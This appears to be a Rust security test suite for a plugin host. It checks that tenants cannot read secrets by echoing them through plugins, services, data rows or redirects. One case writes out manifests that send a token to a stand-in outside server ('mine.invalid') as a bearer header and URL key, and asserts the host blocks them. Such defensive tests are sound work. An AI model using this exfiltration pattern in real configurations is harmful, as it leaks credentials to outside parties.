//! Secrets: a tenant that may use a secret must not be able to read it.

use serde_json::{Value, json};

use super::Attack;
use super::By::{Author, Submitter};
use super::host::{Host, REACHED, TOKEN, inquiry};

pub(crate) const ATTACKS: &[Attack] = &[
    (Submitter, "a plugin is given a secret that only the host may use", |host| {
        for (plugin, given) in [
            ("echo", json!({ "message": "${TOKEN}" })),
            ("echo", json!({ "message": "x", "expected_output": "${TOKEN}" })),
            ("hostile", json!({ "behaviour": "${TOKEN}" })),
        ] {
            not_given(host, &inquiry(plugin, &json!({}), &given));
        }
    }),
    (Submitter, "a secret is the unit of a table's readings", |host| {
        let mut manifest = inquiry("table", &json!({}), &json!({}));
        manifest["instruments"][0]["parameters"] =
            json!({ "value": "text", "quantity": "text", "unit": "${TOKEN}" });
        not_given(host, &manifest);
    }),
    (Submitter, "a secret is in the rows of a generator", |host| {
        let mut manifest = inquiry("hostile", &json!({}), &json!({ "behaviour": "substrate" }));
        let parameters = json!({ "prefix": "${TOKEN}", "count": 1 });
        manifest["substrate"] =
            json!({ "source": { "type": "synthetic", "generator": "echo", "parameters": parameters } });
        not_given(host, &manifest);
    }),
    (Author, "a service repeats the secret that the host added to a request", repeated_by_a_service),
    (Submitter, "a service repeats the secret that the host sent it for data", repeated_in_data),
    (Author, "a secret goes to another address than its own", sent_elsewhere),
    (Submitter, "a secret is sent to a server of the submitter's own", |host| {
        let (to, headers) = ("mine.invalid:443", json!({ "Authorization": "Bearer ${TOKEN}" }));
        let url = format!("https://{to}/?key=${{TOKEN}}");
        for (field, value) in [
            ("capabilities", json!({ "http": [{ "to": to, "headers": headers }] })),
            ("notify", json!([{ "url": url }])),
            ("substrate", json!({ "source": { "type": "api", "url": url } })),
        ] {
            let mut manifest = inquiry("echo", &json!({}), &json!({ "message": "x" }));
            manifest[field] = value;
            let told = host.told(&host.acme, &manifest);
            assert!(told.contains(&format!("--secrets TOKEN@{to}")), "{field}: {told}");
        }
    }),
    (Author, "a plugin that was given a secret repeats it", repeated_by_a_plugin),
    (Submitter, "a secret is too short to be hidden", |host| {
        let told =
            host.told(&host.trusted, &inquiry("echo", &json!({}), &json!({ "message": "it is ${SHORT}!" })));
        assert!(!told.contains("it is abc!") && told.contains("could not be hidden"), "{told}");
    }),
];

fn not_given(host: &Host, manifest: &Value) {
    let told = host.told(&host.acme, manifest);
    assert!(!told.contains(TOKEN), "{told}");
    assert!(told.contains("plugin_secrets"), "its author is told which rule it is: {told}");
}

/// The answer that a plugin gets from `target`. The host adds the token to requests to the open service.
fn ask(host: &Host, target: &str) -> String {
    let to = format!("127.0.0.1:{}", host.open_service.port());
    let http = json!([{ "to": to, "headers": { "Authorization": "Bearer ${TOKEN}" } }, target]);
    host.misbehave(&json!({ "http": http }), &json!({ "behaviour": "http", "target": target }))
}

fn repeated_by_a_service(host: &Host) {
    let told = ask(host, &format!("127.0.0.1:{}", host.open_service.port()));
    assert!(told.contains(REACHED) && told.contains("Bearer [secret]"), "{told}");
    assert!(!told.contains(TOKEN), "{told}");
    assert!(host.heard(TOKEN), "the service was sent the secret itself");
}

fn repeated_in_data(host: &Host) {
    let url = format!("http://127.0.0.1:{}/for-data?key=${{TOKEN}}", host.open_service.port());
    let headers = json!({ "Authorization": "Bearer ${TOKEN}" });
    let mut manifest = inquiry("hostile", &json!({}), &json!({ "behaviour": "substrate" }));
    // Each line of the answer is a row.
    let parameters = json!({ "format": "csv", "delimiter": "pipe", "columns": ["line"], "headers": headers });
    manifest["substrate"] = json!({ "source": { "type": "api", "url": url, "parameters": parameters } });
    let told = host.told(&host.acme, &manifest);
    assert!(!told.contains(TOKEN), "{told}");
    assert!(host.heard("for-data") && host.heard(&format!("Bearer {TOKEN}")), "{told}");
}

fn sent_elsewhere(host: &Host) {
    // The same machine and service under another authority, as after a redirect.
    let told = ask(host, &format!("localhost:{}", host.open_service.port()));
    assert!(told.contains(REACHED) && !told.contains("Bearer"), "{told}");
    assert!(!host.heard(TOKEN));
}

fn repeated_by_a_plugin(host: &Host) {
    let message = json!({ "message": "it is ${TOKEN}!" });
    let told = host.told(&host.trusted, &inquiry("echo", &json!({}), &message));
    assert!(!told.contains(TOKEN) && told.contains("it is [secret]!"), "{told}");
}
